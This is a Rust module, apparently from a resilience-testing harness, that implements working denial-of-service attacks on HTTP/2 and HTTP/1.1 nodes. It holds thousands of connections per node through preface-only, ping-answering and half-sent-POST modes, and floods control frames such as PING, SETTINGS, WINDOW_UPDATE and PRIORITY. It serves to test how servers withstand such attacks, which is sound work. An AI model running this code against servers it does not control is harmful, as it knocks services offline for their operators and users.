//! Attacks below the level of requests, on plain TCP connections.

use std::io;
use std::net::SocketAddr;
use std::sync::Arc;
use std::sync::atomic::{AtomicU32, Ordering};
use std::time::Duration;

use futures_util::FutureExt;
use futures_util::future::{BoxFuture, join_all};
use jam_world::{Listener, Net, Stream, World};
use tokio::io::{AsyncReadExt, AsyncWriteExt};
use tokio::net::{TcpSocket, TcpStream};
use tokio::time::sleep;

use super::{FROM, count_action};

/// The number of connections that are held to each node.
const HELD: usize = 2_500;
const PREFACE: &[u8] = b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n";
/// An empty SETTINGS frame (RFC 9113, 6.5).
const SETTINGS: &[u8] = &[0, 0, 0, 4, 0, 0, 0, 0, 0];
const PING: u8 = 6;
const ACK: u8 = 1;
const HEADER_BYTES: usize = 9;
const POST: &[u8] = b"POST /x HTTP/1.1\r\nHost: localhost\r\nContent-Length: 1000000\r\n\r\nhalf";
/// The pause before reconnecting to a node that has refused or closed a connection.
const RETRY_AFTER: Duration = Duration::from_millis(100);
/// Source ports are taken in turn from this range, which is below the ports that Linux assigns
/// by itself.
const FIRST_PORT: u16 = 2048;
const PORTS: u32 = 30_000;

/// The number of connection attempts so far, which selects the next source port.
static CONNECTED: AtomicU32 = AtomicU32::new(0);

/// How a connection is held.
#[derive(Clone, Copy, Debug)]
pub enum Hold {
    Preface,
    Pings,
    Posts,
}

/// Holds `HELD` connections to each node, and reopens each one that is closed.
pub async fn hold(servers: &[String], how: Hold) {
    let each =
        servers.iter().flat_map(|server| (0..HELD).map(move |_| hold_repeatedly(server, how)));
    join_all(each).await;
}

/// A [`World`] whose connections come from the attackers' address.
pub fn world() -> World {
    let world = World::real();
    World { net: Arc::new(AttackersNet(world.net)), ..world }
}

#[derive(Debug)]
struct AttackersNet(Arc<dyn Net>);

impl Net for AttackersNet {
    fn lookup(&self, address: String) -> BoxFuture<'static, io::Result<Vec<String>>> {
        self.0.lookup(address)
    }

    fn dial(&self, address: String) -> BoxFuture<'static, io::Result<Stream>> {
        async move {
            let stream = connect(&address).await?;
            stream.set_nodelay(true)?;
            Ok(Box::new(stream) as Stream)
        }
        .boxed()
    }

    fn listen(&self, at: SocketAddr) -> BoxFuture<'_, io::Result<Box<dyn Listener>>> {
        self.0.listen(at)
    }
}

async fn connect(server: &str) -> io::Result<TcpStream> {
    let socket = TcpSocket::new_v4()?;
    // It uses thousands of ports, some of which were in use a moment ago.
    socket.set_reuseaddr(true)?;
    // Closing with a reset frees the port at once, and thousands of connections close each second.
    socket.set_zero_linger()?;

    // The kernel's own search for a free port would hold up all packets on this machine, which a
    // remote attacker could not do.
    let port = FIRST_PORT + (CONNECTED.fetch_add(1, Ordering::Relaxed) % PORTS) as u16;
    socket.bind((FROM, port).into())?;
    socket.connect(server.parse().map_err(io::Error::other)?).await
}

async fn hold_repeatedly(server: &str, how: Hold) {
    loop {
        // The node is expected to refuse or close the connection.
        let _ = hold_once(server, how).await;
        sleep(RETRY_AFTER).await;
    }
}

/// Opens one connection, and holds it until the node closes it.
async fn hold_once(server: &str, how: Hold) -> io::Result<()> {
    let mut stream = connect(server).await?;
    count_action();

    match how {
        Hold::Preface => stream.write_all(&[PREFACE, SETTINGS].concat()).await?,
        Hold::Posts => stream.write_all(POST).await?,
        Hold::Pings => {
            stream.write_all(&[PREFACE, SETTINGS].concat()).await?;
            return answer_pings(&mut stream).await;
        }
    }

    let mut ignored = [0; 1024];
    while stream.read(&mut ignored).await? > 0 {}
    Ok(())
}

/// Acknowledges each HTTP/2 PING, and ignores all other frames.
async fn answer_pings(stream: &mut TcpStream) -> io::Result<()> {
    loop {
        // A frame's header starts with three bytes of length, the type and the flags (RFC 9113,
        // 4.1).
        let mut header = [0; HEADER_BYTES];
        stream.read_exact(&mut header).await?;
        let length = u32::from_be_bytes([0, header[0], header[1], header[2]]) as usize;
        let mut payload = vec![0; length];
        stream.read_exact(&mut payload).await?;

        if header[3] == PING && header[4] & ACK == 0 {
            header[4] = ACK;
            stream.write_all(&[&header[..], &payload].concat()).await?;
        }
    }
}

/// Sends frames without data on one connection to each node, as fast as the node accepts them.
pub async fn flood(servers: &[String]) {
    // PING, SETTINGS, WINDOW_UPDATE by one, and PRIORITY of an idle stream.
    let frames: [&[u8]; 4] = [
        &[0, 0, 8, PING, 0, 0, 0, 0, 0, 1, 2, 3, 4, 5, 6, 7, 8],
        SETTINGS,
        &[0, 0, 4, 8, 0, 0, 0, 0, 0, 0, 0, 0, 1],
        &[0, 0, 5, 2, 0, 0, 0, 0, 3, 0, 0, 0, 0, 16],
    ];
    let batch = frames.concat().repeat(256);

    let one = |server: String| {
        let batch = batch.clone();
        async move {
            loop {
                // The node is expected to close the connection.
                let _ = flood_one(&server, &batch).await;
                sleep(RETRY_AFTER).await;
            }
        }
    };
    join_all(servers.iter().cloned().map(one)).await;
}

/// Sends `frames` again and again on one HTTP/2 connection, and discards the answers, until the
/// connection ends.
async fn flood_one(server: &str, frames: &[u8]) -> io::Result<()> {
    let (mut answers, mut stream) = connect(server).await?.into_split();
    stream.write_all(&[PREFACE, SETTINGS].concat()).await?;

    let mut ignored = vec![0; 64 << 10];
    let draining = async {
        while answers.read(&mut ignored).await? > 0 {}
        Ok::<_, io::Error>(())
    };
    let sending = async {
        loop {
            stream.write_all(frames).await?;
            count_action();
        }
    };

    tokio::select! {
        outcome = draining => outcome,
        outcome = sending => outcome,
    }
}
